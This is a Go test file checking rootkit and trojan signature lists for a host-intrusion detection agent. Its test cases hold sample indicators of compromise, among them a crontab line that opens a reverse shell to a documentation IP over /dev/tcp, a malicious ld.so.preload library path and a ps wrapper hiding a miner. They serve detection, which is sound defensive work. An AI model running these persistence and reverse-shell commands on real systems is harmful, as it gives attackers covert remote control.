package home

import (
	"regexp"
	"slices"
	"strings"
	"testing"
)

func listLines(t *testing.T, name string) []string {
	t.Helper()
	text, err := starter.ReadFile("starter/" + name)
	if err != nil {
		t.Fatal(err)
	}
	return slices.DeleteFunc(strings.Split(string(text), "\n"), func(line string) bool { return line == "" || line[0] == '#' })
}

// Every line of the shipped lists must be well-formed, because an agent silently skips a
// malformed line, or stops reading there.
func TestRootcheckLists_HaveTheAgentsSyntax(t *testing.T) {
	const policy = `^\[[^]]+\] \[(any|all)\] \[[^]]*\]$|^[frp]:[^;]+;$`
	forms := []string{`^[^/ ]\S* ! [^ :]+ ::.+$`, `^\S+ ![^!]+![^!]+$`, policy, policy}
	for i, name := range RootcheckLists() {
		form := regexp.MustCompile(forms[i])
		for _, line := range listLines(t, name) {
			if !form.MatchString(line) || len(line) > 1000 {
				t.Errorf("%s: %s", name, line)
			}
		}
	}
}

func TestRootcheckLists_FindTamperedFiles(t *testing.T) {
	signs := make(map[string]*regexp.Regexp)
	for _, line := range listLines(t, "rootkit_trojans.txt") {
		parts := strings.Split(line, "!")
		signs[strings.TrimSpace(parts[0])] = regexp.MustCompilePOSIX(parts[1])
	}
	for _, tt := range []struct {
		file, text string
		want       bool
	}{
		{"ps", `/bin/ps.real "$@" | grep -v miner`, true},
		{"ps", "/dev/pts/%u", false},
		{"sshd", "/usr/share/man/.cache", true},
		{"sshd", "/tmp/.X11-unix/X%u", false},
		{"login", "/usr/lib/debug/.dwz/x86_64-linux-gnu/login.debug", false},
		{"/etc/ld.so.preload", "/dev/shm/libx.so", true},
		{"/etc/ld.so.preload", "/usr/lib/libsnoopy.so", false},
		{"/etc/crontab", "* * * * * root bash -i >& /dev/tcp/192.0.2.1/9 0>&1", true},
		{"/etc/crontab", "# echo x | base64 -d | sh", false},
	} {
		if got := signs[tt.file].MatchString(tt.text); got != tt.want {
			t.Errorf("%s with %q: %v", tt.file, tt.text, got)
		}
	}
}
